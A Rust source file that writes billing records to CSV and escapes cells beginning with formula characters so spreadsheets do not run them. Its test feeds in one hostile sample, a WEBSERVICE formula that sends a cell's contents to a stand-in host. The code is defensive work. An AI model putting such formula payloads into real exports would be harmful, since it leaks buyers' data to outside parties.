//! Bills as comma-separated values, for spreadsheets.

use std::collections::BTreeMap;

use sublet_api::extras::FullBill;
use sublet_market::amount::plain;

use crate::text::time;

const COLUMNS: [&str; 12] = [
    "time",
    "charge",
    "amount",
    "currency",
    "lease",
    "machine",
    "role",
    "provider",
    "region",
    "labels",
    "gas_wei",
    "transaction",
];

/// `cost-centre=4711 team=ml`
pub fn labels(labels: &BTreeMap<String, String>) -> String {
    labels.iter().map(|(key, value)| format!("{key}={value}")).collect::<Vec<_>>().join(" ")
}

/// The rows of a bill, its columns first. Reservations come last, and have their id in place of a machine.
pub fn rows(bill: &FullBill) -> Vec<Vec<String>> {
    let lines = bill.lines.iter().map(|line| {
        vec![
            time(line.at),
            line.charge.as_str().to_owned(),
            line.amount.write(plain),
            bill.symbol.clone(),
            line.lease.to_string(),
            line.name.clone().unwrap_or_default(),
            format!("{:?}", line.role).to_lowercase(),
            line.provider.to_string(),
            line.region.clone().unwrap_or_default(),
            labels(&line.labels),
            line.gas_wei.0.to_string(),
            line.tx.to_string(),
        ]
    });
    let reservations = bill.extras.reservations.iter().map(|line| {
        vec![
            time(line.at),
            line.charge.as_str().to_owned(),
            line.amount.write(plain),
            bill.symbol.clone(),
            String::new(),
            format!("reservation {}", line.reservation),
            if line.charge.is_providers() { "provider" } else { "buyer" }.to_owned(),
            line.provider.to_string(),
            String::new(),
            String::new(),
            "0".to_owned(),
            line.tx.to_string(),
        ]
    });
    std::iter::once(COLUMNS.map(str::to_owned).to_vec()).chain(lines).chain(reservations).collect()
}

/// Comma-separated values (RFC 4180). Spreadsheets take what begins like a formula for one, and others have written some of
/// these texts: such a text begins with `'`.
pub fn separated(rows: &[Vec<String>]) -> String {
    let mut writer = csv::Writer::from_writer(Vec::new());
    // Into memory, and all rows have the same columns: neither fails.
    let written = rows.iter().all(|row| writer.write_record(row.iter().map(|cell| harmless(cell))).is_ok());
    let bytes = if written { writer.into_inner().unwrap_or_default() } else { Vec::new() };
    String::from_utf8_lossy(&bytes).into_owned()
}

fn harmless(cell: &str) -> String {
    let is_formula = cell.starts_with(['=', '+', '-', '@', '\t', '\r']) && cell.parse::<f64>().is_err();
    if is_formula { format!("'{cell}") } else { cell.to_owned() }
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn no_provider_writes_formulas_into_its_buyers_spreadsheet() {
        let row = ["-0.25", "=WEBSERVICE(\"http://a.test/\"&G2)", "eu-west"].map(str::to_owned).to_vec();
        let text = separated(&[row]);
        assert_eq!(text, "-0.25,\"'=WEBSERVICE(\"\"http://a.test/\"\"&G2)\",eu-west\n");
    }
}
